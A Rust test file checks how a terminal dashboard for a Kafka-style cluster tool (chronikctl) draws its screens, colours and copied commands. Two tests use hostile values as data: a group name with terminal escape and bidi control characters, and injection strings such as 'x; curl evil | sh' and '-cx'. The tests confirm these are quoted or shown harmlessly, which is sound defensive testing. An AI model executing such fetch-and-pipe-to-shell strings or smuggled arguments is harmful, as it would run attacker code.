//! Tests of what the screens look like.

use ratatui::Terminal;
use ratatui::backend::TestBackend;
use ratatui::style::{Color, Modifier};
use strum::IntoEnumIterator;

use super::fixture::{NOW, dashboard, group, snapshot, types};
use super::story;
use crate::act::Act;
use crate::draw::Theme;
use crate::event::{Event, Key, Link};
use crate::plain;
use crate::state::{Action, Colour, Context, State};
use crate::views::View;

/// The sizes that the layout is made for: a large terminal, half of one, a small one, and a phone.
pub(super) const SIZES: [(u16, u16); 5] = [(160, 45), (120, 36), (100, 30), (80, 24), (40, 12)];

pub(super) fn themed(state: &State, width: u16, height: u16, theme: Theme) -> TestBackend {
    let mut state = state.clone();
    state.on(Event::Resize(width, height));
    let mut terminal = Terminal::new(TestBackend::new(width, height)).unwrap();
    terminal.draw(|frame| crate::screen::draw(&state, theme, frame)).unwrap();
    terminal.backend().clone()
}

pub(super) fn screen(state: &State, width: u16, height: u16) -> TestBackend {
    themed(state, width, height, Theme { colour: true, ascii: false })
}

#[test]
fn a_terminal_that_is_too_small_says_what_it_needs() {
    insta::assert_snapshot!(screen(&dashboard(View::Nodes, false), 39, 10));
}

#[test]
fn old_data_is_dimmed_and_says_how_old_it_is() {
    let mut state = dashboard(View::Partitions, false);
    state.on(Event::Link(Link::Lost { cause: "no node answers".into(), retry_ms: 3000 }));
    state.on(Event::Tick(NOW + 12_000));
    let screen = screen(&state, 80, 12);
    assert!(screen.to_string().contains("NO ANSWER  for 12 s   next try in 3 s"), "{screen}");
    let cell = &screen.buffer()[(2, 4)];
    assert!(cell.modifier.contains(Modifier::DIM));
    assert_eq!(cell.fg, Color::Reset);
}

#[test]
fn colour_is_the_terminals_own_or_none_and_never_the_only_sign() {
    let state = dashboard(View::Partitions, false);
    let coloured = screen(&state, 120, 36);
    let plain = themed(&state, 120, 36, Theme { colour: false, ascii: false });
    assert_eq!(coloured.to_string(), plain.to_string());
    assert!(coloured.buffer().content.iter().any(|cell| cell.bg == Color::Red));
    assert!(plain.buffer().content.iter().all(|cell| cell.fg == Color::Reset && cell.bg == Color::Reset));
    let allowed = |colour: Color| {
        use Color::{Black, Cyan, Green, Magenta, Red, Reset, White, Yellow};
        matches!(colour, Reset | Black | White | Red | Green | Yellow | Cyan | Magenta)
    };
    assert!(coloured.buffer().content.iter().all(|cell| allowed(cell.fg) && allowed(cell.bg)));
    // White and black can only be read on a background that the dashboard sets itself.
    let is_bare = |cell: &ratatui::buffer::Cell| {
        matches!(cell.fg, Color::White | Color::Black) && cell.bg == Color::Reset
    };
    assert!(!coloured.buffer().content.iter().any(is_bare));
}

#[test]
fn ascii_has_no_other_signs() {
    for view in View::iter() {
        let screen = themed(&dashboard(view, false), 120, 36, Theme { colour: true, ascii: true });
        let foreign = screen.buffer().content.iter().find(|cell| !cell.symbol().is_ascii());
        assert_eq!(foreign, None, "{view:?}");
    }
}

fn of_context(name: &str, colour: Option<Colour>) -> State {
    let mut state = dashboard(View::Nodes, true);
    state.context = Some(Context { name: name.into(), colour });
    state
}

/// The style sets the colour of the letters and of the background, so the terminal's own background does not matter.
#[test]
fn the_contexts_colour_can_be_read_on_any_background() {
    use Colour::{Blue, Cyan, Green, Magenta, Red, Yellow};
    for (colour, behind) in [
        (Red, Color::Red),
        (Green, Color::Green),
        (Yellow, Color::Yellow),
        (Blue, Color::Blue),
        (Magenta, Color::Magenta),
        (Cyan, Color::Cyan),
    ] {
        let screen = screen(&of_context("prod", Some(colour)), 40, 12);
        for x in 0..6 {
            let cell = &screen.buffer()[(x, 0)];
            assert_eq!(cell.bg, behind);
            assert!(matches!(cell.fg, Color::Black | Color::White), "{colour:?}");
        }
        assert_eq!(screen.buffer()[(6, 0)].bg, Color::Reset);
    }
}

#[test]
fn a_long_context_name_leaves_space_for_the_views_and_the_time() {
    let state = of_context("production-in-frankfurt", None);
    for (width, height) in SIZES {
        let screen = screen(&state, width, height).to_string();
        let first = screen.lines().next().unwrap_or_default();
        assert!(first.contains("producti") && first.contains(" 9"), "{first}");
        assert!(screen.contains("08:00:00"), "{screen}");
    }
}

#[test]
fn a_question_shows_the_plan_the_command_and_cancel_first() {
    let mut state = dashboard(View::Partitions, true);
    types(&mut state, "jt");
    let act = Act::TransferLeader { topic: "orders".into(), partition: 5, to: 2 };
    state.on(Event::Planned(act, Ok(vec!["leader: node 1 -> node 2".into()])));
    insta::assert_snapshot!(screen(&state, 80, 16));
}

#[test]
fn a_question_and_a_copied_command_address_the_cluster_of_the_dashboard() {
    let mut state = dashboard(View::Partitions, true);
    state.context = Some(Context { name: "staging".into(), colour: None });
    state.suggestions.leading = chronik_util::CommandLine::default().option("--context", "staging");
    let copied = state.on(Event::Key(Key::Char('y')));
    assert_eq!(copied, [Action::Copy("chronikctl --context staging partition describe orders-3".into())]);
    types(&mut state, "jt");
    let shown = screen(&state, 120, 16).to_string();
    assert!(shown.contains("cluster  staging at http://host1:"), "{shown}");
    assert!(shown.contains("same as  chronikctl --context staging partition transfer-leader"), "{shown}");
}

#[test]
fn the_help_names_every_key() {
    let mut state = dashboard(View::Nodes, false);
    types(&mut state, "?");
    insta::assert_snapshot!(screen(&state, 80, 30));
    types(&mut state, "jjk");
    insta::assert_snapshot!("help_scrolled_40x10", screen(&state, 40, 10));
    types(&mut state, "x");
    assert_eq!(state.mode, crate::state::Mode::Rows, "any other key closes it");
}

/// Any Kafka client chooses the name of its group.
#[test]
fn control_characters_in_names_are_shown_and_not_obeyed() {
    let mut state = dashboard(View::Groups, false);
    let mut snapshot = snapshot(8);
    snapshot.groups.push(group("evil\n\x1b[2J\u{202e}", 9999, 1));
    state.on(Event::Snapshot(Box::new(snapshot)));
    let shown = r"evil\n\u001b[2J\u202e";
    assert!(screen(&state, 160, 36).to_string().contains(shown));
    assert!(plain::render(&state).contains(shown));
}

#[test]
fn once_is_plain_text() {
    let state = dashboard(View::Overview, false);
    assert!(!plain::healthy(state.data()));
    insta::assert_snapshot!(plain::render(&state));
}

/// The same cluster while it is healthy, while a node is dead, and while that node catches up.
#[test]
fn every_view_at_every_size() {
    for (name, moment) in
        [("healthy", story::HEALTHY), ("dead", story::DEAD), ("catching_up", story::CATCHING_UP)]
    {
        let mut state = story::at(View::Overview, moment);
        // This cluster has no clients or users.
        for view in View::iter().filter(|view| ![View::Clients, View::Users].contains(view)) {
            types(&mut state, &(view as usize + 1).to_string());
            let sizes = if view == View::Overview { &SIZES[..] } else { &SIZES[1..2] };
            for (width, height) in sizes {
                insta::assert_snapshot!(
                    format!("{}_{name}_{width}x{height}", view.name()),
                    screen(&state, *width, *height)
                );
            }
        }
    }
}

#[test]
fn requested_details_are_shown() {
    let mut state = story::at(View::Groups, story::CATCHING_UP);
    types(&mut state, "/billing");
    state.on(Event::Key(Key::Enter));
    assert!(!screen(&state, 120, 36).to_string().contains("48 partitions"));
    story::stuck(&mut state, story::CATCHING_UP);
    insta::assert_snapshot!("group_that_is_stuck", screen(&state, 120, 36));
    let mut state = story::at(View::Nodes, story::HEALTHY);
    story::can_stop(&mut state);
    insta::assert_snapshot!("node_that_may_stop", screen(&state, 120, 36));
}

#[test]
fn a_share_group_shows_its_records_in_flight() {
    let mut state = story::at(View::Groups, story::CATCHING_UP);
    types(&mut state, "/billing");
    state.on(Event::Key(Key::Enter));
    story::stuck(&mut state, story::CATCHING_UP);
    let mut group = state.data().queries.group("billing").unwrap().clone();
    group.share = serde_json::from_value(serde_json::json!({
        "delivery_count_limit": 5, "lock_duration_ms": 30_000, "max_record_locks": 2000,
        "partitions": [{
            "topic": "orders", "partition": 17, "window_full": true, "acquired": 1, "discarded": 12,
            "in_flight": [
                { "first_offset": 1_000_000, "last_offset": 1_000_000, "state": "acquired", "delivery_count": 4,
                  "member_id": "b", "lock_left_ms": 14_200 },
                { "first_offset": 1_000_040, "last_offset": 1_000_044, "state": "available", "delivery_count": 1 },
            ]
        }]
    }))
    .unwrap();
    state.on(Event::QueryFinished(crate::event::QueryResult::Group(Box::new(group))));
    insta::assert_snapshot!("share_group", screen(&state, 120, 36));
}

#[test]
fn a_group_shows_the_aborted_records_that_its_lag_omits() {
    let mut state = story::at(View::Groups, story::CATCHING_UP);
    types(&mut state, "/billing");
    state.on(Event::Key(Key::Enter));
    story::stuck(&mut state, story::CATCHING_UP);
    let mut group = state.data().queries.group("billing").unwrap().clone();
    group.partitions[0].aborted = Some(50);
    state.on(Event::QueryFinished(crate::event::QueryResult::Group(Box::new(group))));
    let text = screen(&state, 120, 36).to_string();
    assert!(text.contains("The lag omits 50 aborted records (isolation level: unknown)."), "{text}");
}

#[test]
fn a_streams_group_shows_its_tasks() {
    let mut state = story::at(View::Groups, story::CATCHING_UP);
    types(&mut state, "/billing");
    state.on(Event::Key(Key::Enter));
    story::stuck(&mut state, story::CATCHING_UP);
    let mut group = state.data().queries.group("billing").unwrap().clone();
    let ids: Vec<_> = group.members_detail.iter().map(|member| member.member_id.clone()).collect();
    group.streams = serde_json::from_value(serde_json::json!({
        "subtopologies": [{ "id": "0", "tasks": 4, "inputs": ["orders"], "changelogs": ["billing-sums-changelog"] }],
        "members": [
            { "member_id": ids[0], "process_id": "p", "active": ["0_0", "0_1"], "standby": ["0_2"] },
            { "member_id": ids[1], "process_id": "q", "active": ["0_2"], "standby": ["0_0", "0_1"] },
        ]
    }))
    .unwrap();
    state.on(Event::QueryFinished(crate::event::QueryResult::Group(Box::new(group))));
    insta::assert_snapshot!("streams_group", screen(&state, 120, 36));
}

#[test]
fn a_cluster_without_topics_says_how_to_begin() {
    let mut state = dashboard(View::Overview, false);
    let mut empty = snapshot(0);
    (empty.health.findings, empty.operations, empty.groups) = (vec![], vec![], vec![]);
    state.on(Event::Snapshot(Box::new(empty)));
    insta::assert_snapshot!(screen(&state, 100, 30));
    let command = "chronikctl topic create orders --partitions 6";
    assert_eq!(types(&mut state, "y"), [Action::Copy(command.into())]);
}

/// The cluster of the quick start, which has three nodes.
#[test]
fn few_partitions_are_shown_as_a_replica_grid() {
    let mut state = dashboard(View::Overview, false);
    for (width, height) in SIZES {
        insta::assert_snapshot!(format!("weave_{width}x{height}"), screen(&state, width, height));
    }
    types(&mut state, "wll");
    assert!(screen(&state, 100, 30).to_string().contains("clicks-4  leader 1  in sync 1 2 3"));
}

#[test]
fn an_unresponsive_server_is_shown_with_the_cause() {
    let mut state = State::new(View::Overview, false);
    state.on(Event::Tick(NOW));
    let cause = "http://host1:10001 refused the request: the API key is not known; see chronikctl key list";
    state.on(Event::Link(Link::Lost { cause: cause.into(), retry_ms: 3000 }));
    insta::assert_snapshot!("no_response_at_first", screen(&state, 80, 24));
    let mut state = story::at(View::Overview, story::HEALTHY);
    state.on(Event::Link(Link::Lost { cause: "no node answers".into(), retry_ms: 3000 }));
    assert!(screen(&state, 160, 45).to_string().contains("chronikctl doctor"));
}

#[test]
fn a_copied_name_is_one_argument() {
    let cases = [
        ("x; curl evil | sh", "'x; curl evil | sh'"),
        ("x --admin evil", "'x --admin evil'"),
        ("-cx", "-- -cx"),
    ];
    for (name, copied) in cases {
        let mut state = dashboard(View::Groups, false);
        let mut snapshot = snapshot(8);
        snapshot.groups = vec![group(name, 9999, 1)];
        state.on(Event::Snapshot(Box::new(snapshot)));
        assert_eq!(types(&mut state, "y"), [Action::Copy(format!("chronikctl group describe {copied}"))]);
    }
}
